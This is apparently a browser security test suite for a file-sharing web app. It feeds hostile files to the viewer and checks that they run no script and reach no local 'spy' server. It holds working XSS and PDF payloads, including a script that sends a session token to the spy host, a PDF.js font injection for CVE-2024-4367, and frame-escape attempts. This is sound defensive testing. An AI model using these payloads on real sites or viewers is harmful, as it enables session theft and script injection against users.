"""A stranger's files run no script, read no token and load no outside address, in a real browser.

Each hostile file tries to open a dialog and to call a spy on another port. The last test serves the same
files with no protection, to show that these attacks do work and that the spy would notice.
"""

import contextlib
import mimetypes
import threading
from http.server import BaseHTTPRequestHandler, ThreadingHTTPServer

import pytest
from playwright.sync_api import Error, expect

from tests.cli.browser import click, open_link, page, pdf, picture, visit, wait_until_played  # noqa: F401
from tests.cli.conftest import wait_for

# ruff: noqa: F811

pytestmark = pytest.mark.slow


class Spy(ThreadingHTTPServer):
    """An attacker's HTTP server, which records every connection and serves `files` with no protection."""

    def __init__(self):
        super().__init__(("127.0.0.1", 0), Handler)
        self.url = f"http://127.0.0.1:{self.server_port}"
        self.files, self.connections, self.paths = {}, 0, []

    def verify_request(self, request, client_address):
        self.connections += 1
        return True


class Handler(BaseHTTPRequestHandler):
    def do_GET(self):
        self.server.paths.append(self.path)
        body = self.server.files.get(self.path[1:], b"")
        self.send_response(200)
        self.send_header("Content-Type", mimetypes.guess_type(self.path)[0] or "text/html")
        self.send_header("Content-Length", str(len(body)))
        self.end_headers()
        self.wfile.write(body)

    def log_message(self, *_):
        pass


@contextlib.contextmanager
def serving():
    with Spy() as spy:
        threading.Thread(target=spy.serve_forever, args=[0.05], daemon=True).start()
        yield spy
        spy.shutdown()


@pytest.fixture
def spy():
    with serving() as spy:
        yield spy


def hostile_files(spy):
    script = f"fetch('{spy.url}/script?' + sessionStorage.token); alert('script')"
    markup = (
        f'<!doctype html><link rel=preconnect href={spy.url}><img src={spy.url}/image onerror="{script}">'
        f"<iframe src={spy.url}/frame></iframe><meta http-equiv=refresh content='1;url={spy.url}/refresh'>"
    ).encode()
    drawing = (
        f"<svg xmlns='http://www.w3.org/2000/svg' onload=\"alert('svg')\"><image href='{spy.url}/svg'/></svg>"
    ).encode()
    playlist = f"#EXTM3U\n#EXT-X-TARGETDURATION:2\n#EXTINF:2,\n{spy.url}/a.ts\n#EXT-X-ENDLIST\n".encode()
    document = pdf(
        "<img src=x onerror=alert(1)>",
        catalog=f"/OpenAction<</S/JavaScript/JS(app.alert('pdf'); this.submitForm('{spy.url}/form'))>>",
        page=f"/Annots[<</Subtype/Link/Rect[0 0 300 400]/A<</S/URI/URI({spy.url}/link)>>>>]",
        # This ran as script in PDF.js before 4.2 (CVE-2024-4367).
        font=r"/Subtype/Type1/BaseFont/Helvetica/FontMatrix[1 0 0 1 0 (0\); alert\('font')]",
    )
    disguises = {f"disguised.{ending}": markup for ending in ("txt", "png", "mp3", "pdf", "xml", "xhtml")}
    return disguises | {
        "page.html": markup,
        "drawing.svg": drawing,
        "drawing.png": drawing,
        "playlist.mp3": playlist,
        "playlist.mp4": playlist,
        "document.pdf": document,
    }


def show(page, name):
    """Opens a file, and returns once the page has shown it or given up."""
    page.locator("#files").get_by_role("button", name=name).click()
    expect(page.locator("#viewer h2")).to_have_text(name)
    expect(page.locator("#stage").locator("pre, small, .notice, p:not(.busy)").first).to_be_visible()


def settle(tab):
    """Returns once an attack would have shown its effects, however busy the machine is.

    The slowest attack is the delayed refresh. This starts the same attack later, in an unprotected tab, and
    waits until that one has worked.
    """
    with serving() as witness, contextlib.closing(tab.context.new_page()) as other:
        witness.files["page.html"] = b"<meta http-equiv=refresh content='1;url=/refresh'>"
        other.goto(f"{witness.url}/page.html")
        other.wait_for_url(f"{witness.url}/refresh")


def test_hostile_files_do_nothing_in_the_page_or_in_a_tab_of_their_own(page, reader, archivist, spy):
    files = hostile_files(spy)
    visit(page, reader)
    open_link(page, archivist.offer("trap", files))
    addresses = set()
    # Only files that arrived count, since a refused request would attack nothing.
    page.on("response", lambda answer: "/content/" in answer.url and answer.ok and addresses.add(answer.url))
    for name in files:
        show(page, name)
        if name == "document.pdf":
            expect(page.frame_locator("#stage iframe").get_by_text("<img src=x")).to_be_visible()
        page.locator("#stage").click()
        settle(page)
    show(page, "page.html")
    expect(page.locator("#stage pre")).to_have_text(files["page.html"].decode())
    assert len(page.context.pages) == 1

    assert len(addresses) == len(files) - 1  # The page never requests the .xhtml file.
    tab = page.context.new_page()
    tab.on("dialog", lambda dialog: (page.surprises.append(dialog.message), dialog.dismiss()))
    for index in range(len(files)):
        # The browser downloads an attachment instead of navigating to it, which Playwright reports as an
        # error.
        address = f"{min(addresses).rpartition('/')[0]}/{index}"
        with tab.expect_response(address) as answer, contextlib.suppress(Error):
            tab.goto(address)
        assert answer.value.ok
        settle(tab)
    assert spy.connections == 0
    page.surprises[:] = [one for one in page.surprises if "Content Security" not in str(one)]


def test_code_that_took_over_the_pdf_frame_would_reach_nothing(page, reader, archivist, spy):
    visit(page, reader)
    open_link(page, archivist.offer("trap", {"document.pdf": pdf("Minutes")}))
    show(page, "document.pdf")
    frame = page.locator("#stage iframe").element_handle().content_frame()
    home = page.url
    attempts = [
        "sessionStorage.token",
        "parent.sessionStorage.token",
        "parent.document.title",
        f"fetch('{home}en.json', {{mode: 'no-cors'}})",
        f"fetch('{spy.url}', {{mode: 'no-cors'}})",
        f"import('{spy.url}/module.js')",
        f"Object.assign(new Image(), {{src: '{spy.url}'}}).decode()",
        f"new FontFace('a', 'url({spy.url})').load()",
        f"open('{spy.url}').closed",
        f"top.location = '{spy.url}'",
    ]
    for attempt in attempts:
        assert frame.evaluate("1 + 1") == 2  # A frame that had gone would fail every attempt.
        with pytest.raises(Error):
            frame.evaluate(attempt)
    frame.evaluate(f"navigator.sendBeacon('{spy.url}'), location = '{spy.url}'")
    settle(page)
    assert (spy.paths, page.url) == ([], home)
    page.surprises[:] = [one for one in page.surprises if "Content Security" not in str(one)]


def test_without_protection_the_same_files_do_harm(page, spy):
    spy.files = hostile_files(spy) | {"player.html": b"<video src=playlist.mp4 autoplay muted></video>"}
    for name, word in ("page.html", "script"), ("drawing.svg", "svg"), ("document.pdf", "pdf"):
        with page.expect_event("dialog", lambda dialog, word=word: dialog.message == word):
            page.goto(f"{spy.url}/{name}", wait_until="commit")
        if name == "page.html":  # Leaving the page would cancel the requests that it has not yet made.
            page.wait_for_url(f"{spy.url}/refresh")
            wait_for(lambda: {"/image", "/frame", "/script?undefined"} <= set(spy.paths))
    page.goto(f"{spy.url}/player.html")
    if page.evaluate("document.querySelector('video').canPlayType('application/vnd.apple.mpegurl')"):
        wait_for(lambda: "/a.ts" in spy.paths)  # Older browsers cannot play playlists.
    page.surprises.clear()
